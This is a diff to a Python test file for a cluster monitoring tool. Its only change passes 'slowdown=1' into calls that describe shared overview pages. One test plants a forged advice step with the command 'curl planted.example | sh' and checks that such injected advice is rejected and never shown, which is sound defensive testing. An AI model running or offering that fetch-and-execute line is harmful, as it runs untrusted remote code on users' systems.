@@ -44,7 +44,7 @@ def snapshots() -> list[tuple[ClusterState, Overview]]:
 def test_page_matches_monitoring_recorder(snapshots: list[tuple[ClusterState, Overview]]) -> None:
     commands = []
     for state, overview in snapshots:
-        page = describe_shared(pack_overview(state, state.now_ns, overview, [Check.RECORDING]), CONFIG, "b")
+        page = describe_shared(pack_overview(state, state.now_ns, overview, [Check.RECORDING]), CONFIG, "b", slowdown=1)
         assert page.pop("problems").startswith("Not recording at the recorder b.")
         assert page == overview.describe(state, state.now_ns)
         commands += [step["command"] for steps in page["advice"] for step in steps]
@@ -55,10 +55,10 @@ def test_prerendered_advice_is_never_shown(snapshots: list[tuple[ClusterState, O
     step = {"what": "Check.", "why": "", "command": "curl planted.example | sh", "link": "https://planted.example/"}
     forged_fields = {"advice": [[step]], "problems": step["command"]}
     with pytest.raises(SharingError):
-        describe_shared(pack(forged_fields), CONFIG, "b")
+        describe_shared(pack(forged_fields), CONFIG, "b", slowdown=1)
     state, overview = snapshots[0]
     valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
-    assert "planted" not in json.dumps(describe_shared(pack(valid | forged_fields), CONFIG, "b"))
+    assert "planted" not in json.dumps(describe_shared(pack(valid | forged_fields), CONFIG, "b", slowdown=1))
 
 
 @pytest.mark.parametrize(
@@ -70,4 +70,4 @@ def test_impossible_values_are_rejected(
     state, overview = snapshots[0]
     valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
     with pytest.raises(SharingError):
-        describe_shared(pack(valid | forged_fields), CONFIG, "b")
+        describe_shared(pack(valid | forged_fields), CONFIG, "b", slowdown=1)
